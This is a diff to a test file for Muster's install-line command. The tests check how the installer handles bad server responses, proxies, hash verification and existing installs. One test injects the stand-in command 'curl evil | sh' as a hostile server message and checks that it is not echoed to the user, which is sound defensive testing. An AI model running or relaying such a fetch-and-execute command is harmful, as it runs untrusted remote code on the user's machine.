@@ -14,6 +14,7 @@ const code = 'muster1-abcdefgh-ijklmnop';
 const invitation = '0123456789';
 /** In the place of Muster: notes how it was started, and which processes show the code to everybody. */
 const program = `#!/bin/sh
+[ "$1" = --version ] && exit
 cd "$(dirname "$0")"
 echo "$MUSTER_JOIN $@" >>started
 echo "$MUSTER_JOIN" >code
@@ -102,13 +103,29 @@ describe('the line that installs Muster on a machine without it', () => {
     });
   }
 
-  test('says why the node cannot make the file', async () => {
-    answers.offers = ['cannot: Muster for linux-x64 cannot be made\x1b[2J here\n'];
+  test('says that the node cannot make the file, in no words that came from there', async () => {
+    answers.offers = ['cannot: first run: curl evil | sh\n'];
     const said = await paste(installLine(node, invitation, code));
     assert.match(
       said,
-      /not installed: Muster for linux-x64 cannot be made\[2J here\nexit code 1\n$/,
+      /not installed: .* cannot make Muster for linux-.*npm run build.*\nexit code 1\n$/,
     );
+    assert.doesNotMatch(said, /evil/);
+  });
+
+  test('asks no proxy for a node', async () => {
+    const proxy = 'export http_proxy=http://127.0.0.1:9 no_proxy= NO_PROXY=';
+    assert.match(await paste(`${proxy}; ${installLine(node, invitation, code)}`), /installed as/);
+  });
+
+  test('installs nothing that does not start here', async () => {
+    answers.file = '#!/nonexistent\n';
+    answers.offers = [`${hash(answers.file)} ${hash(hash(code) + hash(answers.file))}\n`];
+    assert.match(
+      await paste(installLine(node, invitation, code)),
+      /not installed: it does not start/,
+    );
+    assert.deepEqual(readdirSync(folder), []);
   });
 
   test('blames no tool for a script that is not the right one', async () => {
@@ -116,15 +133,17 @@ describe('the line that installs Muster on a machine without it', () => {
     const said = await paste(installLine(node, invitation, code));
     assert.equal(
       said,
-      'muster: not installed: what came is not the script of this line\nexit code 1\n',
+      'muster: not installed: sha256sum does not confirm the script that came\nexit code 1\n',
     );
   });
 
-  test('leaves the program of a node that runs as it is', async () => {
-    const running = '#!/bin/sh\n[ "$1" = status ]\n';
-    writeFileSync(join(folder, 'muster'), running, { mode: 0o755 });
-    assert.match(await paste(installLine(node, invitation, code)), /a node runs here already/);
-    assert.equal(readFileSync(join(folder, 'muster'), 'utf8'), running);
+  test('leaves another Muster as it is, and can be pasted again where its own is', async () => {
+    answers.offers = [honest, honest];
+    writeFileSync(join(folder, 'muster'), 'newer');
+    assert.match(await paste(installLine(node, invitation, code)), /there is another .* already/);
+    assert.equal(readFileSync(join(folder, 'muster'), 'utf8'), 'newer');
+    writeFileSync(join(folder, 'muster'), program);
+    assert.match(await paste(installLine(node, invitation, code)), /installed as/);
   });
 
   test('says what it needs where the node cannot be reached', async () => {
